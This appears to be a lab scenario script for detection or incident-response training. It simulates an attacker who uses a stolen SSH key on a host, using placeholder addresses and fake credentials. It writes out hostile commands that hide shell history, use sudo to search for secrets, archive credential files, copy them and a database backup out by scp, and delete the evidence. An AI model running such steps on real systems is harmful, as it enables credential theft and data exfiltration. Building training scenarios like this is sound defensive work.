# Somebody with a copy of Sam's key searches app-1 for secrets, copies them and the newest backup by scp, and leaves nothing behind.
# This follows reports of keys that malware took from a laptop and that were sold. One address tests the key, and another uses it.
CHECKER=203.0.113.41 FROM=203.0.113.42
joins $CHECKER $FROM
on app-1 'install -D -m600 /dev/stdin /root/.aws/credentials <<<"aws_secret_access_key = made-up"; seq 300000 | gzip >/var/backups/shop-weekly.sql.gz'
settle true

entry app-1 $CHECKER $FROM
reached app-1
exposed "$(fingerprint sam)" sam@shop
exposed /etc/shop/app.env
exposed /root/.aws/credentials

step app-1 sam yes "$CHECKER" "$CHECKER tests Sam's key"
session app-1 "$CHECKER|$FROM|\bsam\b"
by_key $CHECKER sam sam app-1 -n 'id; hostname' >/dev/null
close
sleep $((2 * PAUSE))
step app-1 sam yes "$FROM" "$FROM logs in with it"
login by_key $FROM sam sam app-1 -tt
typed 'export HISTFILE=/dev/null'
typed 'cat /etc/hosts; ls -la /srv/shop /var/backups'
step app-1 sam yes '\bgrep\b' "searches for secrets by sudo"
typed "sudo grep -rilE 'token|secret' /etc/shop /srv /root"
step app-1 sam yes 'app\.env|\.aws|conf\.tgz' "packs the payment token and the cloud's key"
typed 'sudo tar cz /etc/shop/app.env /root/.aws >conf.tgz'
step app-1 sam no 'sftp|scp|shop-weekly' "fetches that archive and the backup by scp"
for file in conf.tgz /var/backups/shop-weekly.sql.gz; do
  outside scp -q "${SSH_OPTIONS[@]}" -o BindAddress=$FROM -i "$LAB/keys/sam" "sam@${IP[app-1]}:$file" .
done
test -s "$LAB/outside/conf.tgz"
step app-1 sam no '\brm\b.*conf\.tgz' "deletes the archive, and logs out"
typed 'rm conf.tgz'
logout
alert app-1 "The cloud's key was used from an unknown address"

their_addresses $CHECKER $FROM
stolen_key sam sam "${HOSTS[@]}"
way app-1 manual "the payment token in /etc/shop/app.env"
way app-1 manual "the cloud's key in /root/.aws/credentials"
keeps "the weekly backup" has_file app-1 /var/backups/shop-weekly.sql.gz
